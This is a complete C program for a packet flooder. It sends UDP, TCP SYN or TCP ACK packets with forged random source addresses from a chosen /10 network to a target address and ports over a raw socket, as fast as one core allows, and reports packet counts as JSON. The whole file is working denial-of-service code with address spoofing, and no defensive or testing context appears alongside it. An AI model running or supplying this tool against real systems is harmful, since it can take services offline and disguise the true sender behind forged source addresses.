// Sends packets of 40 bytes from random sources into one cable, as fast as one processor can. Ends at SIGINT or after
// SECONDS_MAX, and prints one line of JSON.
//
//   flood udp|ack|syn INTERFACE ROUTER_MAC NETWORK SECONDS_MAX ADDRESS PORT...
//
// NETWORK: the /10 of the sources. Packets go to each PORT in turn.
#define _GNU_SOURCE
#include <arpa/inet.h>
#include <errno.h>
#include <net/if.h>
#include <netinet/ether.h>
#include <netinet/ip.h>
#include <netinet/tcp.h>
#include <netinet/udp.h>
#include <netpacket/packet.h>
#include <signal.h>
#include <stdint.h>
#include <stdio.h>
#include <stdlib.h>
#include <string.h>
#include <time.h>
#include <unistd.h>

#define BATCH 64
#define SOURCES (1 << 22)
#define FIRST_PORT 1024
#define FIRST_PORT_WORD 7 // index of the first PORT on the command line

struct packet {
  struct iphdr ip;
  union {
    struct tcphdr tcp;
    struct udphdr udp; // followed by zeros
  };
};

static uint8_t tcp_flags; // 0: UDP
static uint32_t network;  // in host order
static struct in_addr target;
static volatile sig_atomic_t is_over;

static void end(int signal) { is_over = signal; }

static double now_seconds(void) {
  struct timespec time;
  clock_gettime(CLOCK_MONOTONIC, &time);
  return time.tv_sec + time.tv_nsec / 1e9;
}

// RFC 1071. `sum`: that of further words, in network order.
static uint16_t checksum(const void *bytes, size_t length, uint32_t sum) {
  for (size_t at = 0; at < length; at += 2) {
    uint16_t word;
    memcpy(&word, (const uint8_t *)bytes + at, sizeof word);
    sum += word;
  }
  while (sum >> 16) sum = (sum & 0xffff) + (sum >> 16);
  return ~sum;
}

static void build(struct packet *packet, uint16_t port) {
  memset(packet, 0, sizeof *packet);
  struct iphdr *ip = &packet->ip;
  *ip = (struct iphdr){.version = 4, .ihl = 5, .tot_len = htons(sizeof *packet), .ttl = 64};
  ip->protocol = tcp_flags ? IPPROTO_TCP : IPPROTO_UDP;
  ip->saddr = htonl(network + random() % SOURCES);
  ip->daddr = target.s_addr;
  ip->check = checksum(ip, sizeof *ip, 0);
  struct tcphdr *tcp = &packet->tcp;
  tcp->th_sport = htons(FIRST_PORT + random() % (0x10000 - FIRST_PORT)); // UDP has its ports at the same place
  tcp->th_dport = htons(port);
  uint16_t pseudo_header = ~checksum(&ip->saddr, 2 * sizeof ip->saddr, htons(ip->protocol) + htons(sizeof *tcp));
  if (!tcp_flags) {
    packet->udp.uh_ulen = htons(sizeof *tcp);
    packet->udp.uh_sum = checksum(tcp, sizeof *tcp, pseudo_header);
    return;
  }
  tcp->th_seq = random();
  tcp->th_ack = tcp_flags == TH_ACK ? random() : 0;
  tcp->th_off = sizeof *tcp / 4;
  tcp->th_flags = tcp_flags;
  tcp->th_win = htons(0xffff);
  tcp->th_sum = checksum(tcp, sizeof *tcp, pseudo_header);
}

// Returns the number of packets that the cable has taken; -1: an error.
static long flood(int fd, struct sockaddr_ll *router, char **ports, int port_count) {
  struct packet packets[BATCH];
  struct iovec parts[BATCH];
  struct mmsghdr messages[BATCH];
  uint16_t port_of[BATCH];
  for (int at = 0; at < BATCH; at++) {
    port_of[at] = atoi(ports[at % port_count]);
    parts[at] = (struct iovec){&packets[at], sizeof *packets};
    messages[at].msg_hdr =
        (struct msghdr){.msg_name = router, .msg_namelen = sizeof *router, .msg_iov = &parts[at], .msg_iovlen = 1};
  }
  long sent = 0;
  while (!is_over) {
    for (int at = 0; at < BATCH; at++) build(&packets[at], port_of[at]);
    int count = sendmmsg(fd, messages, BATCH, 0);
    if (count > 0) sent += count;
    if (count < 0 && errno != ENOBUFS && errno != EINTR) return -1;
  }
  return sent;
}

int main(int count, char **words) {
  struct ether_addr *mac = count > FIRST_PORT_WORD ? ether_aton(words[3]) : NULL;
  if (!mac || !inet_aton(words[6], &target)) {
    fputs("usage: flood udp|ack|syn INTERFACE ROUTER_MAC NETWORK SECONDS_MAX ADDRESS PORT...\n", stderr);
    return 2;
  }
  if (!strcmp(words[1], "ack")) tcp_flags = TH_ACK;
  if (!strcmp(words[1], "syn")) tcp_flags = TH_SYN;
  struct sockaddr_ll router = {.sll_family = AF_PACKET, .sll_protocol = htons(ETH_P_IP), .sll_halen = ETH_ALEN};
  router.sll_ifindex = if_nametoindex(words[2]);
  memcpy(router.sll_addr, mac, ETH_ALEN);
  network = ntohl(inet_addr(words[4]));
  srandom(getpid());
  signal(SIGINT, end);
  signal(SIGALRM, end);
  alarm(atoi(words[5]));
  double start = now_seconds();
  int fd = socket(AF_PACKET, SOCK_DGRAM, 0);
  long sent = fd < 0 ? -1 : flood(fd, &router, words + FIRST_PORT_WORD, count - FIRST_PORT_WORD);
  if (sent < 0) {
    perror("flood");
    return 1;
  }
  printf("{\"packets\":%ld,\"seconds\":%.3f}\n", sent, now_seconds() - start);
}
